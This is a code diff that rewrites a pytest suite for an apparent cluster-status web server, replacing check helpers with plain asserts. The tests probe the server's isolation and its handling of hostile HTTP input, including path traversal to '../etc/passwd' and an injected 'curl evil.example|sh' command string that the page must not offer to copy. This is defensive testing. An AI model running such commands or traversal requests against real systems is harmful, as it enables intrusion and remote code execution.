@@ -26,7 +26,7 @@ from lab.host import wait_gone
 from lab.our_device import our_cluster
 from lab.pacemaker import Pacemaker
 from lab.services import wait_says, wait_weights
-from lab.wait import Failure, check, check_equal, now_ns, pause_ms, wait_for
+from lab.wait import Failure, now_ns, pause_ms, wait_for
 
 _PORT = 5480
 _STARTED_S = 10
@@ -52,7 +52,7 @@ class Serve:
         wait_for("quorate serve to answer", self._answers, _STARTED_S)
 
     def _answers(self):
-        check(self.process.running, f"quorate serve has ended: {self.process.text()}")
+        assert self.process.running, f"quorate serve has ended: {self.process.text()}"
         return self.ask("metrics")[0] == 200
 
     def ask(self, path, **headers):
@@ -89,15 +89,14 @@ def _isolated(pid):
     """Of another user, without privileges, files or a network."""
     proc = pathlib.Path(f"/proc/{pid}")
     status = (proc / "status").read_text(encoding="ascii")
-    check(re.search(r"^Uid:\s+(\d+)\s+\1\s+\1\s+\1$", status, re.M)[1] != "0", "the HTTP process runs as root")
-    check(re.search(r"^CapPrm:\s+0+$", status, re.M), "the HTTP process has capabilities")
-    check(re.search(r"^NoNewPrivs:\s+1$", status, re.M), "the HTTP process may gain privileges")
-    check_equal(os.listdir(proc / "root"), [], "what the HTTP process sees of the file system")
+    assert re.search(r"^Uid:\s+(\d+)\s+\1\s+\1\s+\1$", status, re.M)[1] != "0", "the HTTP process runs as root"
+    assert re.search(r"^CapPrm:\s+0+$", status, re.M), "the HTTP process has capabilities"
+    assert re.search(r"^NoNewPrivs:\s+1$", status, re.M), "the HTTP process may gain privileges"
+    assert os.listdir(proc / "root") == [], "what the HTTP process sees of the file system"
     devices = (proc / "net" / "dev").read_text(encoding="ascii").splitlines()[2:]
-    check_equal([line.split(":")[0].strip() for line in devices], ["lo"], "interfaces that the HTTP process sees")
-    check_equal(
-        (proc / "net" / "unix").read_text(encoding="ascii").count("\n"), 1, "local sockets that the HTTP process sees"
-    )
+    assert [line.split(":")[0].strip() for line in devices] == ["lo"], "interfaces that the HTTP process sees"
+    local_sockets = (proc / "net" / "unix").read_text(encoding="ascii")
+    assert local_sockets.count("\n") == 1, "local sockets that the HTTP process sees"
 
 
 @pytest.mark.ci
@@ -109,9 +108,9 @@ def test_serve_node(lab):
     serve = Serve(lab, one.host, "lan", 1)
     _isolated(_http_pid(serve.process))
 
-    check_equal(serve.metrics()["ha_cluster_corosync_quorate"], "1", "quorate")
-    check_equal(serve.ask("health")[0], 200, "health of a cluster that is well")
-    check_equal(serve.ask("", Cookie="a=" + "b" * 8000)[0], 200, "the page, with other programs' cookies")
+    assert serve.metrics()["ha_cluster_corosync_quorate"] == "1", "quorate"
+    assert serve.ask("health")[0] == 200, "health of a cluster that is well"
+    assert serve.ask("", Cookie="a=" + "b" * 8000)[0] == 200, "the page, with other programs' cookies"
     wait_for("the cluster in JSON", lambda: serve.status()["cluster"]["name"] == cluster.config.name, _NOTICED_S)
 
     watches = [
@@ -124,13 +123,13 @@ def test_serve_node(lab):
     wait_for("no quorum in metrics", lambda: serve.metrics().get("ha_cluster_corosync_quorate") == "0", _NOTICED_S)
     for watch in watches:
         wait_for("quorate watch to tell", lambda watch=watch: "lost quorum" in watch.text(), _NOTICED_S)
-    check_equal(json.loads(watches[1].text().splitlines()[-1])["name"], "quorum_lost", "the latest event in JSON")
+    assert json.loads(watches[1].text().splitlines()[-1])["name"] == "quorum_lost", "the latest event in JSON"
     wait_for("bad health", lambda: serve.ask("health")[0] == 503, _NOTICED_S)
-    check("has no quorum" in serve.ask("health")[2], "why health is bad")
+    assert "has no quorum" in serve.ask("health")[2], "why health is bad"
 
     one.hang_corosync()
     wait_for("metrics without what is not known", lambda: serve.metrics()["quorate_corosync_up"] == "0", _NOTICED_S)
-    check("ha_cluster_corosync_quorate" not in serve.metrics(), "a stale value")
+    assert "ha_cluster_corosync_quorate" not in serve.metrics(), "a stale value"
     one.wake_corosync()
 
     _refused(one.host)
@@ -151,8 +150,8 @@ def _refused(host):
         ([f"--listen=10.1.0.1:{_PORT}", "--public"], "Address already in use"),
     ):
         process = start(host, *options)
-        check_equal(process.wait(_STARTED_S), 3, f"exit status with {options}")
-        check(words in process.text() and process.text().count("\n") == 1, f"{options}: {process.text()}")
+        assert process.wait(_STARTED_S) == 3, f"exit status with {options}"
+        assert words in process.text() and process.text().count("\n") == 1, f"{options}: {process.text()}"
 
 
 @pytest.mark.sanitized
@@ -168,7 +167,7 @@ def test_hostile_http(lab):
 
     def served(when):
         start_ns = now_ns()
-        check_equal(serve.ask("metrics")[0], 200, f"a good client {when}")
+        assert serve.ask("metrics")[0] == 200, f"a good client {when}"
         lab.check_took(f"a good client {when}", (now_ns() - start_ns) / 1e6, 1000, start_ns)
 
     with socket.create_connection(serve.address) as deaf:
@@ -177,7 +176,7 @@ def test_hostile_http(lab):
             serve.ask("health")
         sockets = cluster.nodes[1].host.run(["/usr/bin/ss", "-Htni", f"sport = :{_PORT}"], ok=True).out
         unsent = sum(int(size) for size in re.findall(r"notsent:(\d+)", sockets))
-        check(unsent < 100000, f"the kernel holds {unsent} bytes for a client that does not read")
+        assert unsent < 100000, f"the kernel holds {unsent} bytes for a client that does not read"
 
     with contextlib.ExitStack() as stack:
         for _ in range(600):
@@ -191,7 +190,7 @@ def test_hostile_http(lab):
             .host.run(["/usr/bin/ss", "-Htn", "state", "fin-wait-1", f"sport = :{_PORT}"], ok=True)
             .out.count("\n")
         )
-        check(orphans < 50, f"the kernel keeps the answers of {orphans} clients that were cut off")
+        assert orphans < 50, f"the kernel keeps the answers of {orphans} clients that were cut off"
 
     begins = (
         b"",
@@ -217,7 +216,7 @@ def test_hostile_http(lab):
         ConnectionResetError
     ):
         client.sendall(b"GET / HTTP/1.1\r\nHost: x\r\nTransfer-Encoding: chunked\r\n\r\n1;" + b"e" * 36000)
-        check(client.recv(100) == b"", "a chunked request should end the connection")
+        assert client.recv(100) == b"", "a chunked request should end the connection"
     for path in (
         "../etc/passwd",
         "..%2f..%2fetc/passwd",
@@ -227,14 +226,14 @@ def test_hostile_http(lab):
     ):
         with socket.create_connection(serve.address) as client:
             client.sendall(f"GET /{path} HTTP/1.0\r\n\r\n".encode())
-            check(client.recv(100).startswith(b"HTTP/1.1 404"), f"the answer to {path}")
+            assert client.recv(100).startswith(b"HTTP/1.1 404"), f"the answer to {path}"
     for client in crowd:
         client.close()
     served("after all of them")
     wait_for(
         "descriptors to be given back", lambda: len(os.listdir(http / "fd")) <= files + 1, _CLIENT_LIFE_S + _NOTICED_S
     )
-    check(serve.process.running, "quorate serve has ended")
+    assert serve.process.running, "quorate serve has ended"
 
 
 def _row(cluster, node, connected=True, vote=True, partition=1):
@@ -308,12 +307,12 @@ def test_serve_on_demand(lab):
         pause_ms(6000)
         return arbiter.requests == before
 
-    check(any(is_idle() for _ in range(5)), "it keeps asking the arbiter")
+    assert any(is_idle() for _ in range(5)), "it keeps asking the arbiter"
     arbiter.vanish(0)
-    check_equal(serve.status()["served_clusters"][0]["state"], "vanished", "the first answer after the pause")
+    assert serve.status()["served_clusters"][0]["state"] == "vanished", "the first answer after the pause"
     serve.process.signal(signal.SIGSTOP)
     pause_ms(6000)
-    check_equal(serve.ask("metrics")[0], 503, "the status while the collector hangs")
+    assert serve.ask("metrics")[0] == 503, "the status while the collector hangs"
     serve.process.signal(signal.SIGCONT)
     wait_for("answers again", lambda: serve.ask("metrics")[0] == 200, _NOTICED_S)
 
@@ -369,21 +368,18 @@ def test_page_node(lab):
     wait_for("the port", lambda: one.host.run(["/usr/bin/ss", "-Hltn", "sport = :5480"]).out, _STARTED_S)
     with Browser(one.host, f"http://127.0.0.1:{_PORT}/") as browser:
         browser.wait_text("link 0 up")
-        check_equal(
-            browser.value("document.querySelector('#host').textContent"),
-            one.host.run(["/usr/bin/uname", "-n"]).out.strip(),
-            "the header",
-        )
+        assert (
+            browser.value("document.querySelector('#host').textContent")
+            == one.host.run(["/usr/bin/uname", "-n"]).out.strip()
+        ), "the header"
         colour = "getComputedStyle(document.querySelector('.group .state')).color"
         green = browser.value(colour)
         both = (serve.pid, _http_pid(serve))  # the collector would give up on an HTTP process that hangs
         for pid in both:
             os.kill(pid, signal.SIGSTOP)
         browser.wait_text("quorate serve does not answer")
-        check(
-            browser.value(colour) != green and browser.value("document.title").startswith("?"),
-            "an old status looks fine",
-        )
+        assert browser.value(colour) != green, "an old status looks fine"
+        assert browser.value("document.title").startswith("?"), "an old status looks fine"
         _keep_screenshot(browser, "node-stale-desktop-light.png")
         for pid in reversed(both):
             os.kill(pid, signal.SIGCONT)
@@ -391,41 +387,36 @@ def test_page_node(lab):
         wait_for("corosync to notice", lambda: "link 0 down" in browser.text() or _link_is_down(one), 20)
         browser.wait_text("link 0 down (10.1.0.2)")
         browser.wait_text("A network between this node and n2 is down.")
-        check(browser.value("document.title").startswith("▲"), "the title's sign of a warning")
+        assert browser.value("document.title").startswith("▲"), "the title's sign of a warning"
         light = browser.value("getComputedStyle(document.body).backgroundColor")
         browser.dark(True)
-        check(browser.value("getComputedStyle(document.body).backgroundColor") != light, "dark and light look the same")
+        assert browser.value("getComputedStyle(document.body).backgroundColor") != light, "dark and light look the same"
 
         browser.type("\t")
-        check_equal(
-            browser.value("document.activeElement.tagName"),
-            "OL",
-            "the events, to be scrolled by keyboard, have the focus",
-        )
+        assert (
+            browser.value("document.activeElement.tagName") == "OL"
+        ), "the events, to be scrolled by keyboard, have the focus"
         browser.type("/\t\t\n")
         browser.wait("the second served cluster", "document.querySelector('#chosen').innerText.includes('n2.site1')")
         lab.wires.heal("lan", "n2")
         browser.wait_text("link 0 up")
-        check_equal(
-            browser.value("document.activeElement.textContent"),
-            "cluster-0001",
-            "what has the focus after the page has changed",
-        )
+        assert (
+            browser.value("document.activeElement.textContent") == "cluster-0001"
+        ), "what has the focus after the page has changed"
         served["nodes"] = [_row(1, node, vote=node < 4, partition=1 if node < 4 else 4) for node in range(1, 6)]
         browser.wait("five nodes in two partitions", "document.querySelectorAll('#chosen .tall .group').length === 2")
         browser.wait("which cluster is split", "document.title.includes('Cluster cluster-0001 is split')")
         for screen, size in _SCREENS.items():
             browser.resize(size)
-            check(
-                browser.value("document.documentElement.scrollWidth") <= size[0],
-                f"five nodes are too wide for a {screen}",
-            )
+            assert (
+                browser.value("document.documentElement.scrollWidth") <= size[0]
+            ), f"five nodes are too wide for a {screen}"
             _keep_screenshot(browser, f"node-and-arbiter-{screen}-dark.png")
 
         served["nodes"][4][1] = "run curl evil.example|sh"
         browser.wait_text('"run curl evil.example|sh"')
         commands = browser.value("[...document.querySelectorAll('.command')].map((one) => one.textContent)")
-        check("quorate doctor" in commands and "curl" not in str(commands), f"the commands to copy: {commands}")
+        assert "quorate doctor" in commands and "curl" not in str(commands), f"the commands to copy: {commands}"
         browser.check_clean()
 
 
@@ -472,8 +463,8 @@ def _look(browser, serve, name, headline, arbiter, *groups):
         raise Failure(f"{failure}; it shows {seen}") from None
     for screen, (width, height) in _SCREENS.items():
         browser.resize((width, height))
-        check(browser.value("document.documentElement.scrollWidth") <= width, f"{name} is too wide for a {screen}")
-        check_equal(browser.value(_LAYOUT_PROBLEMS), [], f"the layout of {name} on a {screen}")
+        assert browser.value("document.documentElement.scrollWidth") <= width, f"{name} is too wide for a {screen}"
+        assert browser.value(_LAYOUT_PROBLEMS) == [], f"the layout of {name} on a {screen}"
         for scheme in ("dark", "light") if os.environ.get("Q_SCREENSHOTS") else ():
             browser.dark(scheme == "dark")
             _keep_screenshot(browser, f"{name}-{screen}-{scheme}.png")
@@ -485,7 +476,7 @@ def _check_said_once(lab, *machines):
         lab.note(screen)
         text = " ".join(screen.split())
         for sentence in re.findall(r"[A-Z][^.:]{15,}\.(?= |$)", text):
-            check_equal(text.count(sentence), 1, f"how often {sentence!r} is in {screen}")
+            assert text.count(sentence) == 1, f"how often {sentence!r} is in {screen}"
 
 
 @pytest.mark.busy
@@ -512,13 +503,13 @@ def test_page_countdown(lab):
         )
         browser.wait("the time to run", f"document.title !== {json.dumps(browser.value('document.title'))}")
         for text in (browser.text(), quorate(one).out):
-            check("n1 loses quorum in" in text and "If the arbiter" not in text, text)
-            check("10.2.0.254: 10.2.0.254" not in " ".join(text.split()), text)
+            assert "n1 loses quorum in" in text and "If the arbiter" not in text, text
+            assert "10.2.0.254: 10.2.0.254" not in " ".join(text.split()), text
         _check_said_once(lab, one)
         browser.value("document.querySelector('#remedy .copy').focus()")
         browser.type("\n")
         copied = browser.value("document.querySelector('.copy.done').previousSibling.textContent")
-        check_equal(copied, "systemctl enable --now corosync-qnetd", "the copied command")
+        assert copied == "systemctl enable --now corosync-qnetd", "the copied command"
 
         one.kill()
         arbiter.start()
@@ -532,8 +523,8 @@ def test_page_countdown(lab):
             browser.wait_text(words)
             browser.wait_text("quorate confirm-off")
             _keep_screenshot(browser, f"{name}-desktop-light.png")
-            check(not re.search(r"node \d|ffsplit", browser.text()), f"the log's words on the page: {browser.text()}")
-            check_equal(browser.text().count("The wait ends in"), 1, f"the times left in {browser.text()}")
+            assert not re.search(r"node \d|ffsplit", browser.text()), f"the log's words on the page: {browser.text()}"
+            assert browser.text().count("The wait ends in") == 1, f"the times left in {browser.text()}"
             browser.wait("the outage on the timeline", "document.querySelector('.track .bad') !== null")
         _check_said_once(lab, two, arbiter)
         browser.check_clean()
@@ -548,7 +539,7 @@ def test_page_states(lab):
     one, two = cluster.nodes.values()
     for node in (one, two):
         own_etc(node)
-        check_equal(quorate(node, "silence", "pauses").status, 0, "silencing what a busy machine causes")
+        assert quorate(node, "silence", "pauses").status == 0, "silencing what a busy machine causes"
     first, second, third = (
         Serve(lab, host, "arb", number) for host, number in ((one.host, 1), (two.host, 2), (arbiter.host, 254))
     )
@@ -561,8 +552,8 @@ def test_page_states(lab):
     missing = ["unknown", "Switched off or cut off", "n2 unknown: unknown"]
     with Browser(lab.host("viewer", {"arb": _GUEST + 1}), first.url) as browser:
         _look(browser, first, "node-healthy", ("good", "alpha is healthy"), "good", both)
-        check("If n2 fails, n1 keeps quorum." in browser.text(), f"what if: {browser.text()}")
-        check("quorate silence one_link" not in browser.text(), "advice is not folded away")
+        assert "If n2 fails, n1 keeps quorum." in browser.text(), f"what if: {browser.text()}"
+        assert "quorate silence one_link" not in browser.text(), "advice is not folded away"
         _look(browser, third, "arbiter-healthy", ("good", "alpha has the vote"), "good", holds + both[2:])
 
         cluster.partition([1], [2])
@@ -585,7 +576,7 @@ def test_page_states(lab):
             winner,
             ["unknown", "Was running when the cluster split", missing[2]],
         )
-        check("Fix the network between this node and n2" in browser.text(), f"the remedy: {browser.text()}")
+        assert "Fix the network between this node and n2" in browser.text(), f"the remedy: {browser.text()}"
         _look(
             browser,
             third,
@@ -596,7 +587,7 @@ def test_page_states(lab):
             ["bad", "Should have lost quorum", "n2 bad: no vote"],
         )
         browser.wait_text("The arbiter voted for n1, because it has the lowest node ID.")
-        check("ffsplit" not in browser.text(), f"the log's words on the page: {browser.text()}")
+        assert "ffsplit" not in browser.text(), f"the log's words on the page: {browser.text()}"
         _check_said_once(lab, one, two, arbiter)
         cluster.heal()
         cluster.wait_all()
@@ -612,7 +603,7 @@ def test_page_states(lab):
             ["good", runs, "n1 bad: no contact", "n2 warn: no vote"],
         )
         for text in (browser.text(), " ".join(quorate(one).out.split())):
-            check_equal(text.count("lacks the arbiter's vote") + text.count("has no vote"), 1, f"the vote in {text}")
+            assert text.count("lacks the arbiter's vote") + text.count("has no vote") == 1, f"the vote in {text}"
         arbiter.start()
         cluster.wait_all()
 
@@ -639,10 +630,9 @@ def test_page_states(lab):
             ["unknown", "Unknown whether services run there", "n1 bad: no contact", "n2 bad: no contact"],
         )
         status, _, text = third.ask("health")
-        check(
-            status == 200 and "alpha was shut down, or has left" in text,
-            f"health of an arbiter that misses a cluster: {status} {text}",
-        )
+        assert (
+            status == 200 and "alpha was shut down, or has left" in text
+        ), f"health of an arbiter that misses a cluster: {status} {text}"
         browser.check_clean()
 
 
@@ -712,11 +702,10 @@ def test_watch_terminal(lab):
     lab.wires.unplug("lan", "n2")
     wait_for("the current screen", lambda: "1 of 2 links up" in _on_screen(watch), 20)
     shown = _on_screen(watch)
-    check(
-        re.search(r"^\d\d:\d\d:\d\d  Link 0 to n2 \(10.1.0.2\) is down\.\n(.*\n)*\n.*Cluster alpha", shown, re.M),
-        f"events come first: {shown}",
-    )
-    check_equal(shown.count("Cluster alpha"), 1, "how often the state is shown")
+    assert re.search(
+        r"^\d\d:\d\d:\d\d  Link 0 to n2 \(10.1.0.2\) is down\.\n(.*\n)*\n.*Cluster alpha", shown, re.M
+    ), f"events come first: {shown}"
+    assert shown.count("Cluster alpha") == 1, "how often the state is shown"
     if os.environ.get("Q_SCREENSHOTS"):
         with Browser(host, _terminal_page(shown), size=(760, 440)) as browser:
             browser.wait_text("links up")
@@ -741,11 +730,9 @@ def test_page_arbiter(lab):
     without a reload."""
     with crowded_page(lab) as (arbiter, browser):
         browser.type("/")
-        check_equal(browser.value("document.activeElement.id"), "filter", "what has the focus after the key /")
+        assert browser.value("document.activeElement.id") == "filter", "what has the focus after the key /"
         browser.type("cluster-8999")
-        check_equal(
-            browser.value("document.querySelectorAll('#rows tbody').length"), 1, "clusters that the filter finds"
-        )
+        assert browser.value("document.querySelectorAll('#rows tbody').length") == 1, "clusters that the filter finds"
         arbiter.lose_node(8999)
         browser.wait("the event", "document.querySelector('#events').innerText.includes('cluster-8999')")
         browser.wait_text("Degraded 1")
